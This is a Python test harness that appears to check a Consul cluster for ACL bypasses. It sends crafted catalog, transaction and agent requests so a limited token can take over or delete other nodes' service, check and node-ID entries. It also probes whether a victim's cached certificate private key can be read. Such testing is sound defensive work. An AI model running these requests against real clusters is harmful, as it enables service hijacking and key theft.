"""Attempts to take over the catalog entries of others by HTTP, after Consul's advisories of 2026.

An attempt is a product of its target, its route, the spelling of the ID and the victim's node. The attacker's
token may write one node and one service. An attempt has succeeded if the victim's rows have changed,
whatever the response says. Each attempt gets new rows, so that the order does not matter.
"""

from __future__ import annotations

import json
import uuid
from collections.abc import Callable, Iterator
from itertools import count, product
from typing import Any, NamedTuple, TypeAlias

Send: TypeAlias = Callable[[str, str, Any, str], tuple[int, str | bytes]]
"""Takes the method, path, JSON body and token. Returns the status and the body of the response."""
Request: TypeAlias = tuple[str, Any]
"""The path below /v1/ and the body of a PUT."""

NODE_ID = "node ID"
SERVICE = "service"
SERVICE_CHECK = "service check"
NODE_CHECK = "node check"

OTHER_NODE = "another node"
OWN_NODE = "own node"
AGENT = "agent"

_CATALOG_ROUTES = ("register", "set", "cas", "delete", "delete-cas", "deregister")
_DELETIONS = ("delete", "delete-cas", "deregister")


class Attempt(NamedTuple):
    target: str
    route: str
    """`register` and `deregister` are those of the catalog or the agent, and `embedded` is a check in the
    registration of a service. The others are the verbs of a transaction."""
    place: str
    """Where the victim is registered."""
    in_capitals: bool


def attempts() -> Iterator[Attempt]:
    """Yields all attempts. It leaves out what `node:write` permits on the attacker's own node."""
    routes = {
        OTHER_NODE: _CATALOG_ROUTES,
        OWN_NODE: [route for route in _CATALOG_ROUTES if route not in _DELETIONS],
        AGENT: ("register", "deregister", "register and deregister"),
    }
    for in_capitals in (False, True):
        for route in ("register", "set", "cas"):
            yield Attempt(NODE_ID, route, OTHER_NODE, in_capitals)
        for place, target in product(routes, (SERVICE, SERVICE_CHECK, NODE_CHECK)):
            if (place, target) != (OWN_NODE, NODE_CHECK):
                embedded = () if target == SERVICE else ("embedded",)
                for route in (*routes[place], *embedded):
                    # An agent has no row of that spelling, so this would do nothing for any token.
                    if (place, route, in_capitals) != (AGENT, "deregister", True):
                        yield Attempt(target, route, place, in_capitals)


class AttackedAgent:
    """An agent whose ACLs deny by default."""

    def __init__(self, send: Send, management_token: str, node: str) -> None:
        self._send = send
        self._management = management_token
        self._node = node
        self._serials = count()

    def falls_to(self, attempt: Attempt, *, is_authorized: bool = False) -> bool:
        """Returns True if the victim's rows change. `is_authorized` tries with the management token."""
        scene = _Scene(attempt, next(self._serials), self._node)
        token = self._management
        if not is_authorized:
            token = self._new_token(
                f'node "{scene.own_node}" {{ policy = "write" }} service "mine" {{ policy = "write" }}'
            )
        for path, body in scene.preparation():
            self._manage("PUT", path, body)
        before = self._victim(scene)
        assert len(before) == 4, (attempt, before)
        for route in attempt.route.split(" and "):
            path, body = scene.attack(route, before[attempt.target]["ModifyIndex"])
            self._send("PUT", f"/v1/{path}", body, token)
        return self._victim(scene) != before

    def gives_away_a_cached_certificate(self) -> bool:
        """Returns True if the attacker gets the private key that the agent has cached for the victim."""
        path = "/v1/agent/connect/ca/leaf/victim"
        reads = 'service_prefix "" { policy = "read" }'
        owner, attacker = (
            self._new_token(f'service "{name}" {{ policy = "write" }} {reads}')
            for name in ("victim", "mine")
        )
        assert "PRIVATE KEY" in str(self._send("GET", path, None, owner))
        queries = ("", "?cached", "?index=1&wait=1ms")
        responses = [
            self._send("GET", path + query, None, token)
            for query, token in product(queries, (attacker, "anonymous"))
        ]
        return "PRIVATE KEY" in str(responses)

    def _new_token(self, rules: str) -> str:
        policy = self._manage("PUT", "acl/policy", {"Name": uuid.uuid4().hex, "Rules": rules})
        return str(
            self._manage("PUT", "acl/token", {"Policies": [{"ID": policy["ID"]}]})["SecretID"]
        )

    def _manage(self, method: str, path: str, body: Any = None) -> Any:
        status, text = self._send(method, f"/v1/{path}", body, self._management)
        assert status == 200, (path, status, text)
        return json.loads(text) if text else None

    def _victim(self, scene: _Scene) -> dict[str, Any]:
        """Returns the victim's rows in the catalog, by their kind of target."""
        found = self._manage("GET", f"catalog/node/{scene.node}")
        if not found:
            return {}
        rows = [*found["Services"].values(), *self._manage("GET", f"health/node/{scene.node}")]
        by_id = {row.get("CheckID") or row["ID"]: row for row in rows}
        victim = {target: by_id[name] for target, name in scene.ids.items() if name in by_id}
        # An agent updates its own node at any time.
        return victim | {NODE_ID: {} if scene.attempt.place == AGENT else found["Node"]}


class _Scene:
    """The names and requests of one attempt."""

    def __init__(self, attempt: Attempt, serial: int, agent_node: str) -> None:
        self.attempt = attempt
        self.own_node = f"mine-{serial}"
        nodes = {OTHER_NODE: f"victim-{serial}", OWN_NODE: self.own_node, AGENT: agent_node}
        self.node = nodes[attempt.place]
        self.ids = {
            NODE_ID: f"abcdef00-0000-4000-8000-{serial:012}",
            SERVICE: f"victim-{serial}",
            SERVICE_CHECK: f"ready-{serial}",
            NODE_CHECK: f"disk-{serial}",
        }
        self._own_service = f"mine-{serial}"

    def preparation(self) -> Iterator[Request]:
        """Yields the registrations of the victim, and of the attacker's service beside it."""
        ids = self.ids
        checks = {ids[SERVICE_CHECK]: ids[SERVICE], ids[NODE_CHECK]: ""}
        if self.attempt.place == AGENT:
            for name, service_id in (("victim", ids[SERVICE]), ("mine", self._own_service)):
                yield "agent/service/register", {"ID": service_id, "Name": name}
            for name, service_id in checks.items():
                yield "agent/check/register", {"Name": name, "ServiceID": service_id, "TTL": "1h"}
            return
        node = {"Node": self.node, "ID": ids[NODE_ID], "Address": "192.0.2.1"}
        rows = [{"CheckID": name, "Name": name, "ServiceID": of} for name, of in checks.items()]
        victim = {"ID": ids[SERVICE], "Service": "victim"}
        yield "catalog/register", node | {"Service": victim, "Checks": rows}
        yield "catalog/register", node | {"Service": {"ID": self._own_service, "Service": "mine"}}

    def attack(self, route: str, index: int) -> Request:
        """`index` is the `ModifyIndex` of the target."""
        target, _, place, in_capitals = self.attempt
        taken = self.ids[target].upper() if in_capitals else self.ids[target]
        if place == AGENT:
            return self._on_agent(route, taken)
        node = {"Node": self.own_node, "ID": taken, "Address": "192.0.2.66"}
        service = {"ID": taken, "Service": "mine", "Address": "192.0.2.66"}
        check = {"Node": self.node, "CheckID": taken, "Name": "x", "ServiceID": self._own_service}
        check |= {"ServiceName": "mine", "Status": "passing"}
        if route == "deregister":
            key = "ServiceID" if target == SERVICE else "CheckID"
            return "catalog/deregister", {"Node": self.node, key: taken}
        if route in ("register", "embedded"):
            parts: dict[str, Any] = {"Service": service} if target == SERVICE else {"Check": check}
            if route == "embedded":
                parts["Service"] = {"ID": self._own_service, "Service": "mine"}
            body = {"Node": self.node, "SkipNodeUpdate": True, **parts}
            return "catalog/register", node if target == NODE_ID else body
        kind, row = {NODE_ID: ("Node", node), SERVICE: ("Service", service)}.get(
            target, ("Check", check)
        )
        # The attacker's node does not exist yet, so its index is 0.
        operation = {"Verb": route, kind: row | {"ModifyIndex": 0 if target == NODE_ID else index}}
        return "txn", [{kind: operation | ({"Node": self.node} if target == SERVICE else {})}]

    def _on_agent(self, route: str, taken: str) -> Request:
        target = self.attempt.target
        noun = "service" if target == SERVICE else "check"
        if route == "deregister":
            return f"agent/{noun}/deregister/{taken}", None
        if target == SERVICE:
            return "agent/service/register", {"ID": taken, "Name": "mine", "Address": "192.0.2.66"}
        check = {"Name": "x", "TTL": "1h", "Status": "passing"}
        if route == "embedded":
            service = {"ID": self._own_service, "Name": "mine"}
            return "agent/service/register", service | {"Check": check | {"CheckID": taken}}
        return "agent/check/register", check | {"ID": taken, "ServiceID": self._own_service}
